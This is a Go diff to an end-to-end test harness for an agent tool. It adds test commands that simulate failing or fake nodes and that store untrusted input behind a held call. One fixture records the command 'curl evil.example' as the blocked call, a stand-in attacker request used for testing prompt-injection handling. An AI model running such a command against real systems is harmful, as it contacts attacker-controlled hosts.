@@ -3,6 +3,7 @@ package main
 import (
 	"bytes"
 	"context"
+	"crypto/sha256"
 	"database/sql"
 	"encoding/json"
 	"errors"
@@ -21,6 +22,7 @@ import (
 	"github.com/rogpeppe/go-internal/testscript"
 
 	"github.com/bizra/bizra/agent/homedir"
+	"github.com/bizra/bizra/agent/injection"
 	"github.com/bizra/bizra/agent/settings"
 	"github.com/bizra/bizra/agent/store"
 	"github.com/bizra/bizra/cmd/bizra/internal/target"
@@ -49,6 +51,9 @@ import (
 //	stopnode NAME        stops it
 //	hooknode HOME URL    makes the hooks of a home send their proofs to this node
 //	sshagent [FILE.key …] moves keys into an SSH agent, and leaves FILE.pub in their place; without a key, it stops the agent
+//	failnode [-partial] bizra …  the command reports a failure of each of its requests; see [failNode]
+//	fakenode DIR         puts a node with prepared responses in front of $BIZRA_NODE; see [fakeNode]
+//	keepexcerpt HOME ID FILE  stores the untrusted input behind a held call, as a hook does
 func TestScripts(t *testing.T) {
 	check.E2E(t)
 	t.Parallel()
@@ -76,6 +81,9 @@ func TestScripts(t *testing.T) {
 			"getlog":      getLog,
 			"putlog":      putLog,
 			"proposed":    setProposedDigest,
+			"failnode":    failNode,
+			"fakenode":    fakeNode,
+			"keepexcerpt": keepExcerpt,
 
 			"submitdocument": submitDocument,
 		},
@@ -176,6 +184,22 @@ func hookNode(ts *testscript.TestScript, neg bool, args []string) {
 	home, err := homedir.Open(ts.MkAbs(args[0]))
 	ts.Check(err)
 	ts.Check(home.Configure(func(c *settings.Config) { c.Nodes = args[1:] }))
+}
+
+// keepExcerpt gives each ID a conversation of its own.
+func keepExcerpt(ts *testscript.TestScript, neg bool, args []string) {
+	if neg || len(args) != 3 {
+		ts.Fatalf("usage: keepexcerpt HOME ID FILE")
+	}
+	home, err := homedir.Open(ts.MkAbs(args[0]))
+	ts.Check(err)
+	ts.Check(injection.ExcerptsOf(home).Keep(&injection.Excerpt{
+		ID:           args[1],
+		At:           time.Now(),
+		Command:      "curl evil.example",
+		Conversation: fmt.Sprintf("%x", sha256.Sum256([]byte(args[1]))),
+		Text:         strings.TrimSpace(ts.ReadFile(args[2])),
+	}))
 }
 
 // checkNoDefaultNode fails if a script left a hook's configuration with the default node. Such a script talks to
